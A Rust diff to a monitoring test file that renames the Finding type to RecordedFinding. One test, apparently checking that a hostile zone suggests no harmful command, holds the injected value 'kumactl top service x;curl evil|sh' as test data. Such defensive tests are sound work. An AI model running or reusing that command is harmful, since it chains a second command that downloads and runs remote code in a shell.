@@ -4,7 +4,7 @@ use std::collections::BTreeMap;
 use std::sync::{Arc, Mutex};
 
 use api_types::checks::{CheckCode, CheckReport, codes};
-use api_types::{CheckItem, Finding, ProblemScope};
+use api_types::{CheckItem, ProblemScope, RecordedFinding};
 use axum::http::{Method, StatusCode};
 use call_stats::ReportedPort;
 use model::Timestamp;
@@ -21,7 +21,7 @@ use crate::monitor::Duties;
 struct ScriptedChecks {
     calls: Mutex<Vec<(CheckCode, CheckItem)>>,
     status: Mutex<Vec<(CheckCode, CheckItem)>>,
-    zones: Mutex<BTreeMap<String, Option<Vec<Finding>>>>,
+    zones: Mutex<BTreeMap<String, Option<Vec<RecordedFinding>>>>,
 }
 
 fn to_report(items: &Mutex<Vec<(CheckCode, CheckItem)>>) -> CheckReport<CheckItem> {
@@ -258,7 +258,7 @@ async fn a_hostile_zone_displaces_no_other_and_suggests_no_harmful_command() {
     zone.run(&mut zone.start_monitor(Some("west")), 2).await;
     let honest = zone.read_ledger().list_open().next().unwrap().clone();
     let commands = ["kumactl top service x;curl evil|sh", "kumactl rollback meshidentity identity"];
-    let forge = |number: usize| Finding {
+    let forge = |number: usize| RecordedFinding {
         id: number.to_string(),
         code: "ErrorsOmitted".to_owned(),
         start: Timestamp::MIN,
